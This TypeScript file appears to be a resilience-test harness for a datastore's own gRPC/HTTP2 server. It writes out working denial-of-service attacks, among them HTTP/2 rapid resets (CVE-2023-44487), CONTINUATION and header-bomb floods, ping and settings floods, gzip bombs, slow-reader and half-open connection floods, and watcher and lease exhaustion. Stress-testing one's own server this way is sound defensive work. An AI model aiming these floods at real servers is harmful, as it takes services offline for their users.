/** Connections and streams: too many, too slow, or with bytes that break the protocol. */
import { gzipSync } from 'node:zlib';
import { frameOf } from '../../../datastore/api/codec/grpc-frame.ts';
import * as pb from '../../../datastore/api/generated/etcdserverpb/rpc.ts';
import { Flag, FrameType, preface } from '../../../datastore/api/http2/constants.ts';
import { uint32 } from '../../../datastore/api/http2/frame-payloads.ts';
import { frameBytes, setting } from '../../../datastore/api/testing/frames.ts';
import { conversation } from '../../../datastore/testing/fuzz/parsers/http2.ts';
import { SimRandom } from '../../../datastore/testing/sim-random.ts';
import { dataFrames, grpcHeaders, RawConnection } from './raw-connection.ts';
import { pause, PREFIX, storm, timeIsLeft, type Attack } from './target.ts';

const watchRequest = (key: string): Buffer =>
  frameOf(
    pb.WatchRequest.encode(
      pb.WatchRequest.fromPartial({
        request_union: { $case: 'create_request', value: { key: Buffer.from(key) } },
      }),
    ).finish(),
  );
const watchHeaders = grpcHeaders('Watch/Watch');
const openWatch = (stream: number): Buffer =>
  frameBytes(FrameType.HEADERS, Flag.END_HEADERS, stream, watchHeaders);

/** Watchers are limited by what a client may send without reading: 1 MiB on a stream. */
const WATCHERS_PER_STREAM = 20_000;

export const watchers: Attack = async (target) => {
  const requests = Array.from({ length: WATCHERS_PER_STREAM }, (_, i) => watchRequest(`${PREFIX}w${i}`));
  const body = Buffer.concat(requests);
  let created = 0;
  do {
    const connection = await RawConnection.http2(target.client, 0x7fffffff);
    for (const stream of [1, 3])
      await connection.write([openWatch(stream), ...dataFrames(stream, body, false)]);
    // And streams without watchers.
    for (let stream = 5; stream < 10_000; stream += 2) await connection.write([openWatch(stream)]);
    created += 2 * WATCHERS_PER_STREAM;
    await storm({ ...target, endMs: Math.min(target.endMs, Date.now() + 2_000) }, 4, (number) =>
      target.rpc.put(`${PREFIX}w${number}`, 'v'),
    );
    connection.close();
  } while (timeIsLeft(target));
  return `${created} watchers`;
};

export const slowReaders: Attack = async (target) => {
  const connections = await Promise.all(
    Array.from({ length: 100 }, () => RawConnection.http2(target.client, 0)),
  );
  for (const connection of connections)
    await connection.write([openWatch(1), ...dataFrames(1, watchRequest(`${PREFIX}slow`), false)]);
  // And many streams that read only the confirmation, so that nothing is queued when the first event comes.
  const crowd = await RawConnection.http2(target.client, 100);
  connections.push(crowd);
  const watch = watchRequest(`${PREFIX}slow`);
  await crowd.write(streams(1_000, (stream) => [openWatch(stream), ...dataFrames(stream, watch, false)]));
  const value = 'v'.repeat(1_000_000);
  const result = await storm(target, 2, () => target.rpc.put(`${PREFIX}slow`, value));
  for (const connection of connections) connection.close();
  return `1,100 watchers that do not read, and values of 1 MB: ${result}`;
};

/** Frames that cost the server more than the client (CVE-2023-44487 and others). */
const floods: Readonly<Record<string, () => Buffer[]>> = {
  'rapid resets': () =>
    streams(30_000, (stream) => [openWatch(stream), frameBytes(FrameType.RST_STREAM, 0, stream, uint32(8))]),
  'resets by the server': () =>
    streams(30_000, (stream) => [
      openWatch(stream),
      frameBytes(FrameType.WINDOW_UPDATE, 0, stream, uint32(0)),
    ]),
  continuations: () => [
    frameBytes(FrameType.HEADERS, 0, 1, watchHeaders),
    ...Array.from({ length: 20_000 }, () => frameBytes(FrameType.CONTINUATION, 0, 1, watchHeaders)),
  ],
  'header bombs': () => {
    const value = Buffer.alloc(3_900, 'x');
    const entry = Buffer.concat([Buffer.from([0x40, 1, 97, 0x7f, 0xbd, 0x1d]), value]);
    const bomb = Buffer.alloc(16_000, 0xbe);
    return [
      frameBytes(FrameType.HEADERS, 5, 1, Buffer.concat([watchHeaders, entry])),
      ...streams(100, (stream) => [frameBytes(FrameType.HEADERS, 5, stream + 2, bomb)]),
    ];
  },
  settings: () => [
    ...streams(2_000, (stream) => [openWatch(stream)]),
    ...Array.from({ length: 20_000 }, (_, i) =>
      frameBytes(FrameType.SETTINGS, 0, 0, setting(4, 65_535 + (i % 2))),
    ),
  ],
  pings: () => Array.from({ length: 200_000 }, () => frameBytes(FrameType.PING, 0, 0, Buffer.alloc(8))),
  'empty frames': () => [
    openWatch(1),
    ...Array.from({ length: 100_000 }, () => frameBytes(FrameType.DATA, 0, 1, Buffer.alloc(0))),
  ],
  'compressed messages': () => {
    const large = frameOf(gzipSync(watchRequest('k'.repeat(1_900_000)).subarray(5)));
    large[0] = 1;
    const headers = grpcHeaders('Watch/Watch', [['grpc-encoding', 'gzip']]);
    const body = Buffer.concat(Array.from({ length: 300 }, () => large));
    return [frameBytes(FrameType.HEADERS, Flag.END_HEADERS, 1, headers), ...dataFrames(1, body, false)];
  },
};

const streams = (count: number, frames: (stream: number) => Buffer[]): Buffer[] =>
  Array.from({ length: count }, (_, i) => frames(2 * i + 1)).flat();

export const http2Floods: Attack = async (target) => {
  let count = 0;
  do {
    for (const frames of Object.values(floods)) {
      const connection = await RawConnection.http2(target.client, 65_535);
      await connection.write(frames());
      connection.close();
      count++;
      if (!timeIsLeft(target)) break;
    }
  } while (timeIsLeft(target));
  return `${count} floods`;
};

export const malformedFrames: Attack = async (target) => {
  const random = new SimRandom(Date.now());
  const result = await storm(target, 20, async () => {
    const connection = await RawConnection.open(target.client, conversation(random));
    await pause(target, 20);
    connection.close();
  });
  return `connections with damaged frames, seed ${random.seed}: ${result}`;
};

/** What clients send that then fall silent. */
const beginnings = [
  '',
  'GET /health HTTP/1.1\r\nHost: x\r\nX-A: b',
  'POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nContent-Length: 1000\r\n\r\n{"key',
  'PRI ',
  preface.toString('latin1'),
].map((text) => Buffer.from(text, 'latin1'));

export const connectionFlood: Attack = async (target) => {
  let opened = 0;
  do {
    const connections: RawConnection[] = [];
    for (let batch = 0; batch < 40 && timeIsLeft(target); batch++)
      connections.push(
        ...(await Promise.all(
          Array.from({ length: 100 }, (_, i) =>
            RawConnection.open(target.client, beginnings[i % beginnings.length]!),
          ),
        )),
      );
    opened += connections.length;
    await pause(target, 1_000);
    for (const connection of connections) connection.close();
  } while (timeIsLeft(target));
  return `${opened} connections that do nothing`;
};

export const leases: Attack = async (target) => {
  const result = await storm(target, 100, () => target.rpc.grant(20), 50_000);
  return `leases: ${result}`;
};
